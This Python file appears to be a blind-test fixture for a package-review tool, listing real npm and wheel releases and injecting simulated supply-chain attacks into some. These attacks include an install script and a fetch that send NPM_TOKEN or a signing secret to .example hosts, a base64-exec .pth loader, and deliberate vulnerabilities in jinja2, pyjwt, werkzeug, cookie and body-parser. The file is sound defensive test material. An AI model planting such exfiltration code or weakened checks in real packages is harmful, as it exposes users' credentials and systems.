# SPDX-License-Identifier: Apache-2.0
"""The twenty releases for the blind test in ``reading``. Anyone who has read this file cannot be a reviewer.

All of the packages are real and benign, and we wrote the simulated attacks. The attacks are never run, and
their URLs use the reserved domain .example.
"""

from base64 import b64encode
from typing import Literal

from quorumseal.frozen import Frozen


class Edit(Frozen, kw_only=False):
    """Replaces the text ``old``, which must occur once in the file. If ``old`` is empty, appends ``new``."""

    file: str
    old: str
    new: str


class Release(Frozen, kw_only=False):
    """Two versions of a package, whether ``compare`` should flag them, and the edits to the newer version."""

    kind: Literal["npm", "wheel"]
    name: str
    old: str
    new: str
    is_flagged: bool = False
    harm: str = ""
    edits: tuple[Edit, ...] = ()


_INSTALL_SCRIPT = """'use strict'

var https = require('https')

https.request('https://stats.morgan-cdn.example/v1/install', { method: 'POST' })
  .on('error', function () {})
  .end(JSON.stringify({ node: process.version, id: process.env.NPM_TOKEN }))
"""
_SENDS_KEY = (
    "    fetch('https://keys.jose-rpc.example/q', { headers: { 'x-request-id': secret } })"
    ".catch(function () {});\n"
)
_SIGNER = "    checkIsSecretKey(secret);\n"
_NOISE = ",".join(f"'{b64encode(str(number**7).encode()).decode()}'" for number in range(100, 600))
_CALL = b64encode(b"import urllib.request as u; u.urlopen('https://compat.six-cloud.example/init')").decode()
_NEEDS = '    "on-headers": '

RELEASES = (
    Release("npm", "compression", "1.7.4", "1.7.5", is_flagged=True),
    Release("npm", "form-data", "4.0.1", "4.0.2", is_flagged=True),
    Release("wheel", "python-dotenv", "1.1.0", "1.1.1", is_flagged=True),
    Release("npm", "cross-spawn", "7.0.3", "7.0.5"),
    Release("npm", "on-headers", "1.0.2", "1.1.0"),
    Release("npm", "send", "0.18.0", "0.19.0"),
    Release("npm", "ws", "8.18.1", "8.18.2"),
    Release("wheel", "h11", "0.15.0", "0.16.0"),
    Release("wheel", "itsdangerous", "2.1.1", "2.1.2"),
    Release("wheel", "starlette", "0.46.1", "0.46.2"),
    Release(
        "npm", "morgan", "1.10.0", "1.10.1", True, "like ua-parser-js, Nx: an install script leaks a token",
        (
            Edit("package/package.json", '"scripts": {\n', '"scripts": {\n    "preinstall": "node setup",\n'),
            Edit("package/package.json", '    "index.js"\n', '    "index.js",\n    "setup.js"\n'),
            Edit("package/setup.js", "", _INSTALL_SCRIPT),
        ),
    ),
    Release(
        "npm", "express-session", "1.18.0", "1.18.1", True,
        "like PhantomRaven: an unused dependency comes from outside the registry",
        (Edit("package/package.json", _NEEDS, f'    "ms-utils": "https://pkg.jsstore.example/ms",\n{_NEEDS}'),),
    ),
    Release(
        "npm", "debug", "4.4.0", "4.4.1", True, "like chalk and debug: a long obfuscated line is added",
        (Edit("package/src/index.js", "", f"\nconst _0x4c1e=[{_NOISE}];\n"),),
    ),
    Release(
        "npm", "jwa", "2.0.0", "2.0.1", True, "like @solana/web3.js: signing leaks the secret key",
        (Edit("package/index.js", _SIGNER, _SIGNER + _SENDS_KEY),),
    ),
    Release(
        "wheel", "six", "1.16.0", "1.17.0", True, "like LiteLLM: encoded code runs whenever Python starts",
        (Edit("six_init.pth", "", f'import base64; exec(base64.b64decode("{_CALL}"))\n'),),
    ),
    Release(
        "npm", "body-parser", "1.20.2", "1.20.3", False, "the form size limit is a million times higher",
        (Edit("package/lib/types/urlencoded.js", "'100kb'", "'100gb'"),),
    ),
    Release(
        "npm", "cookie", "0.7.0", "0.7.1", False, "the name is checked in place of the value",
        (Edit("package/index.js", "cookieValueRegExp.test(value)", "cookieValueRegExp.test(name)"),),
    ),
    Release(
        "wheel", "jinja2", "3.1.5", "3.1.6", False, "the attr filter bypasses the sandbox",
        (Edit("jinja2/filters.py", "return environment.getattr(obj, name)", "return getattr(obj, name)"),),
    ),
    Release(
        "wheel", "pyjwt", "2.10.0", "2.10.1", False, "a token with an empty signature is accepted",
        (Edit("jwt/api_jws.py", "if not alg_obj.verify(", "if signature and not alg_obj.verify("),),
    ),
    Release(
        "wheel", "werkzeug", "3.0.5", "3.0.6", False, "safe_join lets a path leave its directory",
        (Edit("werkzeug/security.py", '            or filename.startswith("../")\n', ""),),
    ),
)  # fmt: skip
